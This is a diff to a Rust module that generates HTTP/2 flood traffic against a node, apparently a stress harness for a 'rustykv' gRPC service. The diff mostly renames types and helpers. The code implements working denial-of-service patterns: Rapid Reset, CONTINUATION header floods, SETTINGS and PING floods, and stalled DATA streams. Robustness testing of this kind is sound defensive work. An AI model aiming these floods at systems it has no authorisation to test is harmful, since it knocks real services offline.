@@ -5,7 +5,8 @@ use std::io;
 use std::time::{Duration, Instant};
 
 use super::wire::{self, Wire};
-use crate::tls::Pass;
+use crate::frames::{CONTINUATION, DATA, END_HEADERS, HEADERS, PING, RST_STREAM, SETTINGS, encode, headers};
+use crate::tls::TlsClient;
 
 /// Frames sent in one write.
 const BATCH: u32 = 64;
@@ -30,7 +31,7 @@ pub enum Flood {
 
 /// The totals of a flood.
 #[derive(Clone, Copy, Debug, Default)]
-pub struct Toll {
+pub struct FloodStats {
     pub connections: u64,
     /// Connections that the node refused or closed.
     pub ended: u64,
@@ -49,30 +50,36 @@ impl Flood {
     ];
 
     /// Floods the node for `time`.
-    pub async fn run(self, pass: Pass, node: String, time: Duration) -> Toll {
+    pub async fn run(self, tls: TlsClient, node: String, time: Duration) -> FloodStats {
         let end = Instant::now() + time;
-        let mut toll = Toll::default();
+        let mut stats = FloodStats::default();
         while Instant::now() < end {
-            toll.connections += 1;
-            if self.pour(&pass, &node, end, &mut toll).await.is_err() {
-                toll.ended += 1;
+            stats.connections += 1;
+            if self.send_frames(&tls, &node, end, &mut stats).await.is_err() {
+                stats.ended += 1;
                 tokio::time::sleep(PAUSE).await;
             }
         }
-        toll
+        stats
     }
 
     /// Uses one connection until it is closed or the time is over.
-    async fn pour(self, pass: &Pass, node: &str, end: Instant, toll: &mut Toll) -> io::Result<()> {
-        let mut wire = Wire::open(pass, node).await?;
+    async fn send_frames(
+        self,
+        tls: &TlsClient,
+        node: &str,
+        end: Instant,
+        stats: &mut FloodStats,
+    ) -> io::Result<()> {
+        let mut wire = Wire::open(tls, node).await?;
         let mut stream = 1;
         let mut is_first = true;
         while Instant::now() < end {
             let (bytes, frames) = self.batch(&mut stream, is_first);
             is_first = false;
             wire.send(&bytes).await?;
-            toll.frames += u64::from(frames);
-            toll.bytes += bytes.len() as u64;
+            stats.frames += u64::from(frames);
+            stats.bytes += bytes.len() as u64;
             if wire.is_ended().await {
                 return Err(io::ErrorKind::ConnectionReset.into());
             }
@@ -82,14 +89,14 @@ impl Flood {
 
     fn batch(self, stream: &mut u32, is_first: bool) -> (Vec<u8>, u32) {
         let mut bytes = Vec::new();
-        let block = wire::call("/rustykv.v1.Trust/Admit");
+        let block = headers("/rustykv.v1.Trust/Admit", None);
         match self {
             Flood::OversizedHeaders => {
-                bytes.extend(wire::frame(wire::HEADERS, 0, *stream, &block));
+                bytes.extend(encode(HEADERS, 0, *stream, &block));
                 for number in 0..16 {
-                    let flags = if number == 15 { wire::END_HEADERS } else { 0 };
-                    bytes.extend(wire::frame(
-                        wire::CONTINUATION,
+                    let flags = if number == 15 { END_HEADERS } else { 0 };
+                    bytes.extend(encode(
+                        CONTINUATION,
                         flags,
                         *stream,
                         &wire::header(number, FRAME_BYTES - 64),
@@ -100,18 +107,18 @@ impl Flood {
             }
             Flood::EndlessHeaders => {
                 if is_first {
-                    bytes.extend(wire::frame(wire::HEADERS, 0, 1, &block));
+                    bytes.extend(encode(HEADERS, 0, 1, &block));
                 }
                 for number in 0..BATCH {
                     // Small ones, because the cost lies in their number.
-                    bytes.extend(wire::frame(wire::CONTINUATION, 0, 1, &wire::header(number.into(), 1)));
+                    bytes.extend(encode(CONTINUATION, 0, 1, &wire::header(number.into(), 1)));
                 }
                 (bytes, BATCH)
             }
             Flood::RapidReset => {
                 for _ in 0..BATCH {
-                    bytes.extend(wire::frame(wire::HEADERS, wire::END_HEADERS, *stream, &block));
-                    bytes.extend(wire::frame(wire::RST_STREAM, 0, *stream, &8u32.to_be_bytes()));
+                    bytes.extend(encode(HEADERS, END_HEADERS, *stream, &block));
+                    bytes.extend(encode(RST_STREAM, 0, *stream, &8u32.to_be_bytes()));
                     *stream += 2;
                 }
                 (bytes, 2 * BATCH)
@@ -119,8 +126,8 @@ impl Flood {
             Flood::Settings => {
                 // SETTINGS_MAX_CONCURRENT_STREAMS, which costs the receiver nothing but the acknowledgement.
                 for number in 0..BATCH {
-                    bytes.extend(wire::frame(
-                        wire::SETTINGS,
+                    bytes.extend(encode(
+                        SETTINGS,
                         0,
                         0,
                         &[&[0, 3][..], &(100 + number).to_be_bytes()].concat(),
@@ -130,7 +137,7 @@ impl Flood {
             }
             Flood::Pings => {
                 for number in 0..BATCH {
-                    bytes.extend(wire::frame(wire::PING, 0, 0, &u64::from(number).to_be_bytes()));
+                    bytes.extend(encode(PING, 0, 0, &u64::from(number).to_be_bytes()));
                 }
                 (bytes, BATCH)
             }
@@ -140,13 +147,13 @@ impl Flood {
                     // of the message.
                     let prefix = [&[0][..], &(16u32 << 10).to_be_bytes()].concat();
                     for _ in 0..BATCH {
-                        bytes.extend(wire::frame(wire::HEADERS, wire::END_HEADERS, *stream, &block));
-                        bytes.extend(wire::frame(wire::DATA, 0, *stream, &prefix));
+                        bytes.extend(encode(HEADERS, END_HEADERS, *stream, &block));
+                        bytes.extend(encode(DATA, 0, *stream, &prefix));
                         *stream += 2;
                     }
                 }
                 for number in 0..BATCH {
-                    bytes.extend(wire::frame(wire::DATA, 0, 1 + 2 * number, &[0]));
+                    bytes.extend(encode(DATA, 0, 1 + 2 * number, &[0]));
                 }
                 (bytes, BATCH)
             }
@@ -154,9 +161,9 @@ impl Flood {
     }
 }
 
-impl Toll {
-    pub fn and(self, other: Toll) -> Toll {
-        Toll {
+impl FloodStats {
+    pub fn and(self, other: FloodStats) -> FloodStats {
+        FloodStats {
             connections: self.connections + other.connections,
             ended: self.ended + other.ended,
             frames: self.frames + other.frames,
